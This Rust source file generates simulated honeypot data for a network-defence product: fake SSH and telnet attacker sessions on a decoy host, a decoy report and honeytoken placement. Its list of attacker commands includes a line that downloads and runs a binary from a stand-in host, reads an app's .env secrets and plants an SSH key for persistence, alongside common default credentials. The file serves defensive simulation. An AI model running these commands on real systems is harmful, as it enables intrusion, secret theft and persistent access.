//! The decoy of the made-up fleet: its state, its sessions, and some honeytokens.

use super::{
    places::{BASTION, NETWORKS, address_in, host_address, host_name},
    site::Site,
};
use netguard_core::{
    event::{
        DecoyLogin, DecoySessionEvent, DroppedFile, Engagement, Event, EventContext, EventRecord, EventTarget,
    },
    net::Prefix,
    time::Timestamp,
};
use netguard_proto::v1;
use std::time::Duration;

/// The id of the newest session, which has everything that a session can have.
pub(crate) const NEWEST_SESSION: &str = "5e55104e0b07";
const SESSIONS: u32 = 160;
const INTERVAL: Duration = Duration::from_secs(1_019);
const USERS: [&str; 6] = ["root", "admin", "ubuntu", "oracle", "pi", "<b>git</b>"];
const PASSWORDS: [&str; 6] = ["123456", "admin", "password", "P@ssw0rd", "raspberry", "1qaz2wsx"];
const CLIENTS: [(&str, &str); 3] = [
    ("SSH-2.0-Go", "0a1b7c52e94d3f6680c1d2e3a4b5c697"),
    ("SSH-2.0-libssh_0.9.6", "f51c0e83b7a2946d15e8c3709ab4d2e6"),
    ("SSH-2.0-paramiko_2.11.0", "7d93e4a01c6b58f2e07a9d341bc8f560"),
];
const COMMANDS: [&str; 6] = [
    "uname -a",
    "cat /proc/mounts",
    "/bin/busybox KXQZT",
    "cat /srv/app/.env",
    "cd /tmp; wget http://198.51.100.77/bins/x86 -O .x; chmod +x .x; ./.x",
    "echo ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIExample >> ~/.ssh/authorized_keys",
];

/// Returns the sessions of two days.
pub(super) fn sessions(until: Timestamp) -> impl Iterator<Item = EventRecord> {
    (0..SESSIONS).map(move |number| {
        let (at, mixed) = (until.saturating_sub(INTERVAL * (number + 1)), number.wrapping_mul(0x9e37_79b9));
        // The first entries are the most frequent.
        let pick = |shift: u32, of: usize| ((mixed >> shift) as usize % 97).pow(2) * of / (97 * 97);
        let (is_in, is_ssh) = (number % 3 == 0, number % 4 != 3);
        let commands = &COMMANDS[..if is_in { 6 - pick(3, 6) } else { 0 }];
        let (client, fingerprint) = if is_ssh { CLIENTS[pick(5, 3)] } else { ("", "") };
        let login = |attempt: usize| DecoyLogin {
            user: USERS[pick(7, 6)].into(),
            password: PASSWORDS[(pick(11, 6) + attempt) % 6].into(),
            accepted: attempt == 2,
        };
        let file = DroppedFile {
            path: "/root/.ssh/authorized_keys".into(),
            sha256: "a84f60c3d19e72b5".repeat(4),
            bytes: 45,
        };
        let (typed, duration_ms) = (commands.len(), 1_900 * commands.len() as u64 + u64::from(mixed % 2_000));
        let session = DecoySessionEvent {
            decoy: host_name(BASTION),
            session: if number == 0 {
                NEWEST_SESSION.into()
            } else {
                format!("{mixed:08x}{:04x}", mixed % 65_521)
            },
            service: if is_ssh { "ssh" } else { "telnet" }.into(),
            target: EventTarget::Source(Prefix::host(address_in(
                pick(13, NETWORKS.len()),
                (mixed % 7 + 20).into(),
                false,
            ))),
            source_port: 48_213,
            destination: host_address(BASTION).into(),
            port: if is_ssh { 2222 } else { 2323 },
            started_at: at,
            duration_ms: duration_ms + 4_000,
            open: false,
            client: client.into(),
            fingerprint: fingerprint.into(),
            logins: (0..if is_in { 3 } else { 1 }).map(login).collect(),
            commands: commands.iter().map(ToString::to_string).collect(),
            command_count: typed.try_into().unwrap_or_default(),
            urls: Vec::from_iter((typed > 4).then(|| "http://198.51.100.77/bins/x86".into())),
            files: Vec::from_iter((typed > 5).then_some(file)),
            engagement: is_in.then_some(Engagement {
                duration_ms,
                adaptive: number % 10 != 9,
                tested: typed > 1,
                continued: typed > 3,
            }),
            techniques: Vec::new(),
        };
        EventRecord::new(at, EventContext::default(), Event::DecoySession(Box::new(session)))
    })
}

pub(super) fn report(now: Timestamp) -> v1::DecoyReport {
    let listeners = [
        ("ssh", 2222, 1_412, "in its settings"),
        ("http", 8080, 388, "in its settings"),
        ("telnet", 2323, 507, "31 sources probed this port in an hour"),
    ];
    let listeners = listeners.map(|(protocol, port, connections, reason)| v1::DecoyListener {
        protocol: protocol.into(),
        address: vec![0; 4],
        port,
        open: true,
        reason: reason.into(),
        connections,
        last_contact: now.saturating_sub(INTERVAL).as_micros(),
    });
    let source = |address: [u8; 4], connections, gateway| v1::FrequentSource {
        address: address.into(),
        connections,
        gateway,
    };
    v1::DecoyReport {
        persona: "nas-backup-02".into(),
        listeners: listeners.into(),
        spare_ports: vec![2121, 2323, 33060],
        model: Some(v1::DecoyModel {
            used: "chain".into(),
            sessions: 612,
            chain_loss: 1_840,
            lstm_loss: 1_790,
        }),
        frequent_sources: vec![source([198, 18, 4, 7], 96, false), source([10, 77, 0, 254], 14, true)],
        ..v1::DecoyReport::default()
    }
}

pub(super) async fn add_honeytokens(site: &Site) -> anyhow::Result<()> {
    for (kind, place) in [
        ("login", "web-3:/root/.netrc"),
        ("key", "git: deploy/.env"),
        ("document", "share:/finance/access.docx"),
    ] {
        let created = site.coordinators.admin.call("honeytoken create", |mut client| async move {
            let (kind, place) = (kind.into(), place.into());
            client.create_honeytoken(v1::CreateHoneytokenRequest { kind, place, ..Default::default() }).await
        });
        created.await?;
    }
    Ok(())
}
